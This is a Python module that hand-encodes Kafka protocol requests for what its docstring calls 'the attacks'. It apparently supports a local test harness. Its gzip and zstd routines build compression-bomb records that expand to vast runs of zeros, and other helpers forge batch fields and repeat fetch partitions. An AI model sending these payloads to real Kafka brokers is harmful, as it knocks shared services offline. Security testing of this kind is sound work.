"""Kafka's protocol, as far as the attacks need it. All versions are old ones, without compact fields."""
import socket
import struct
import time
import zlib

PRODUCE, FETCH, METADATA, JOIN_GROUP, API_VERSIONS, CREATE_TOPICS = 0, 1, 3, 11, 18, 19
GZIP, ZSTD = 1, 4


def string(text):
    return struct.pack(">h", len(text)) + text.encode()


def array(items):
    return struct.pack(">i", len(items)) + b"".join(items)


def request(key, version, body, client_id="attack"):
    frame = struct.pack(">hhi", key, version, 1) + string(client_id) + body
    return struct.pack(">i", len(frame)) + frame


def metadata(topics, create=True):
    return request(METADATA, 4, array([string(topic) for topic in topics]) + bytes([create]))


def create_topic(name, partitions=None):
    """Without `partitions` the topic has one, on broker 1."""
    if partitions is None:
        layout = struct.pack(">ih", -1, -1) + array([struct.pack(">iii", 0, 1, 1)])
    else:
        layout = struct.pack(">ih", partitions, 1) + array([])
    return request(CREATE_TOPICS, 4, array([string(name) + layout + array([])]) + struct.pack(">ib", 30_000, 0))


def is_created(response):
    """The response ends with error code 0 and no message."""
    return response.endswith(b"\0\0\xff\xff")


def join_group(client_id, subscription=b""):
    member = string("group") + struct.pack(">ii", 300_000, 300_000) + string("") + struct.pack(">h", -1)
    protocol = string("range") + struct.pack(">i", len(subscription)) + subscription
    return request(JOIN_GROUP, 5, member + string("consumer") + array([protocol]), client_id)


def produce(topic, records, acks=-1):
    partition = struct.pack(">ii", 0, len(records)) + records
    body = struct.pack(">hhi", -1, acks, 30_000) + array([string(topic) + array([partition])])
    return request(PRODUCE, 7, body)


def fetch(topic, bytes_max, wait_ms=0, bytes_min=0, repeated=1):
    partitions = struct.pack(">i", repeated) + struct.pack(">iqi", 0, 0, bytes_max) * repeated
    head = struct.pack(">iiiibi", -1, wait_ms, bytes_min, bytes_max, 0, 1)
    return request(FETCH, 4, head + string(topic) + partitions)


def crc32c_table():
    for byte in range(256):
        for _ in range(8):
            byte = byte >> 1 ^ (0x82F63B78 if byte & 1 else 0)
        yield byte


CRC32C = list(crc32c_table())


def crc32c(data):
    crc = 0xFFFFFFFF
    for byte in data:
        crc = CRC32C[(crc ^ byte) & 0xFF] ^ crc >> 8
    return crc ^ 0xFFFFFFFF


def unsigned_varint(number):
    out = bytearray()
    while number >= 0x80:
        out.append(number & 0x7F | 0x80)
        number >>= 7
    return bytes(out) + bytes([number])


def varint(number):
    return unsigned_varint(number << 1 ^ number >> 63)


def record_head(value_bytes):
    """What comes before the value of a record without a key; after it comes a zero, for no headers."""
    body = b"\0\0\0\1" + varint(value_bytes)
    return varint(len(body) + value_bytes + 1) + body


def batch(records, attributes=0, count=1, last_delta=0, producer=(-1, -1, -1), magic=2):
    """`producer` is its id, epoch and sequence number."""
    now = int(time.time() * 1000)
    tail = struct.pack(">hiqqqhii", attributes, last_delta, now, now, *producer, count) + records
    return struct.pack(">qiibI", 0, 9 + len(tail), 0, magic, crc32c(tail)) + tail


def plain_batch(value):
    return batch(record_head(len(value)) + value + b"\0")


def connect(port, timeout=60):
    return socket.create_connection(("127.0.0.1", port), timeout)


def receive(sock):
    """One response; empty if the connection was closed."""
    def read(count):
        parts = []
        while count > 0:
            part = sock.recv(min(count, 1 << 20))
            if not part:
                return None
            parts.append(part)
            count -= len(part)
        return b"".join(parts)
    length = read(4)
    return length and read(struct.unpack(">i", length)[0]) or b""


def ask(port, frame, timeout=60):
    with connect(port, timeout) as sock:
        sock.sendall(frame)
        return receive(sock)


def gzip_record(value_bytes):
    """A record whose value is zeros."""
    packer, piece = zlib.compressobj(9, zlib.DEFLATED, 31), 10_000_000
    parts = [packer.compress(record_head(value_bytes))]
    parts += [packer.compress(bytes(min(piece, value_bytes + 1 - at))) for at in range(0, value_bytes + 1, piece)]
    return b"".join(parts) + packer.flush()


def zstd_record(value_bytes):
    """A record whose value is zeros. A run-length block has 4 bytes and stands for 128 KiB (RFC 8878)."""
    def block(kind, size, content, is_last=False):
        return (size << 3 | kind << 1 | is_last).to_bytes(3, "little") + content
    raw, run_length, piece, head = 0, 1, 128 << 10, record_head(value_bytes)
    zeros = b"".join(block(run_length, min(piece, value_bytes - at), b"\0") for at in range(0, value_bytes, piece))
    return b"\x28\xb5\x2f\xfd\0\x38" + block(raw, len(head), head) + zeros + block(raw, 1, b"\0", is_last=True)
